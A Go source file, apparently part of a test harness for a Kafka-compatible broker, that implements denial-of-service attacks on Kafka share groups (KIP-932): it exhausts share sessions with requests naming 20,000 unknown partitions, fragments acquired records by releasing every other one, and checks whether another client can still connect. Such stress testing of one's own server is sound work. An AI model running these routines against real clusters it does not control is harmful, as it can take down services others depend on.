package main

import (
	"context"
	"crypto/rand"
	"fmt"
	"net"
	"time"

	"github.com/twmb/franz-go/pkg/kmsg"

	"github.com/gregorhq/gregor/internal/protocol/kafka"
	"github.com/gregorhq/gregor/internal/protocol/record"
)

// This file contains the attacks on share groups (KIP-932).

// sharedRecords is the number of records in each of the first sharedPartitions partitions of wideTopic.
const sharedRecords, sharedPartitions = 10_000, 20

func shareGroups(ctx context.Context, t *target) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		if _, err := call(c, sharedBatches()); err != nil {
			return err
		}
		for range 30 { // close to the limit on share sessions per connection
			if err := fragmentShareGroup(c, rand.Text(), result); err != nil {
				return err
			}
		}
		return nil
	})
}

func sharedBatches() *kmsg.ProduceRequest {
	options := record.DefaultBatchOptions()
	options.Codec = record.Zstd
	b := record.NewBuilder(options)
	for range sharedRecords {
		b.Add(0, nil, nil)
	}
	topic, batch := kmsg.ProduceRequestTopic{Topic: wideTopic}, b.Build()
	for p := range int32(sharedPartitions) {
		topic.Partitions = append(topic.Partitions, kmsg.ProduceRequestTopicPartition{Partition: p, Records: batch})
	}
	return &kmsg.ProduceRequest{Version: 9, Acks: -1, TimeoutMillis: 10_000, Topics: []kmsg.ProduceRequestTopic{topic}}
}

// fragmentShareGroup creates a group, acquires as many records as possible, and accepts every other record.
func fragmentShareGroup(c net.Conn, group string, result func(int16)) error {
	offsets := kmsg.AlterShareGroupOffsetsRequestTopic{Topic: wideTopic}
	var wanted kmsg.ShareFetchRequestTopic
	for p := range int32(widePartitions) {
		offsets.Partitions = append(offsets.Partitions, kmsg.AlterShareGroupOffsetsRequestTopicPartition{Partition: p})
		wanted.Partitions = append(wanted.Partitions, kmsg.ShareFetchRequestTopicPartition{Partition: p})
	}
	response, err := call(c, &kmsg.AlterShareGroupOffsetsRequest{GroupID: group,
		Topics: []kmsg.AlterShareGroupOffsetsRequestTopic{offsets}})
	if err != nil || len(response.(*kmsg.AlterShareGroupOffsetsResponse).Topics) == 0 {
		return err
	}
	wanted.TopicID = response.(*kmsg.AlterShareGroupOffsetsResponse).Topics[0].TopicID
	fetch := &kmsg.ShareFetchRequest{Version: 2, GroupID: &group, MemberID: &group, MaxWaitMillis: 200,
		MaxBytes: 400 << 10, MaxRecords: 1 << 30} // call discards responses above 1 MiB
	for ; fetch.ShareSessionEpoch < 4; fetch.ShareSessionEpoch++ {
		fetch.Topics = []kmsg.ShareFetchRequestTopic{wanted}
		if response, err = call(c, fetch); response == nil {
			return err
		}
		wanted.Partitions = nil
		for _, t := range response.(*kmsg.ShareFetchResponse).Topics {
			for _, p := range t.Partitions {
				if len(p.AcquiredRecords) > 0 {
					result(p.ErrorCode)
					wanted.Partitions = append(wanted.Partitions, everySecond(p.Partition, p.AcquiredRecords[0]))
				}
			}
		}
	}
	return nil
}

func everySecond(
	partition int32, a kmsg.ShareFetchResponseTopicPartitionAcquiredRecord,
) kmsg.ShareFetchRequestTopicPartition {
	batch := kmsg.ShareFetchRequestTopicPartitionAcknowledgementBatch{FirstOffset: a.FirstOffset,
		LastOffset: a.LastOffset}
	for i := range a.LastOffset - a.FirstOffset + 1 {
		batch.AcknowledgeTypes = append(batch.AcknowledgeTypes, int8(2-i%2)) // release, accept, …
	}
	return kmsg.ShareFetchRequestTopicPartition{Partition: partition,
		AcknowledgementBatches: []kmsg.ShareFetchRequestTopicPartitionAcknowledgementBatch{batch}}
}

// shareSessions fills the node with sessions for unknown partitions, and checks that it still accepts other sessions.
func shareSessions(ctx context.Context, t *target) error {
	attacked := make(chan error, 1)
	go func() { attacked <- unknownShares(ctx, t) }()
	time.Sleep(*duration / 2)
	c, err := t.dial(ctx)
	if err != nil {
		return err
	}
	defer c.Close()
	response, err := call(c, &kmsg.MetadataRequest{Version: 12,
		Topics: []kmsg.MetadataRequestTopic{{Topic: new(topic)}}})
	if err != nil {
		return err
	}
	if response, err = call(c, &kmsg.ShareFetchRequest{Version: 2, GroupID: new("good"), MemberID: new("good"),
		Topics: []kmsg.ShareFetchRequestTopic{{TopicID: response.(*kmsg.MetadataResponse).Topics[0].TopicID,
			Partitions: []kmsg.ShareFetchRequestTopicPartition{{}}}}}); err != nil {
		return err
	}
	if code := response.(*kmsg.ShareFetchResponse).ErrorCode; code != 0 {
		return fmt.Errorf("another client cannot open a share session: %w", kafka.ErrorCode(code))
	}
	return <-attacked
}

func unknownShares(ctx context.Context, t *target) error {
	return insist(ctx, t, 50, func(c net.Conn, result func(int16)) error {
		topic := kmsg.ShareFetchRequestTopic{Partitions: make([]kmsg.ShareFetchRequestTopicPartition, 20_000)}
		for i := range topic.Partitions {
			topic.Partitions[i].Partition = int32(i)
		}
		for {
			id := rand.Text()
			response, err := call(c, &kmsg.ShareFetchRequest{Version: 2, GroupID: &id, MemberID: &id, MaxBytes: 1,
				MaxRecords: 1,
				Topics:     []kmsg.ShareFetchRequestTopic{topic}})
			if err != nil {
				return err
			}
			code := response.(*kmsg.ShareFetchResponse).ErrorCode
			if result(code); code != 0 { // a smaller session may still fit
				topic.Partitions = topic.Partitions[:(len(topic.Partitions)+3)/4]
			}
		}
	})
}
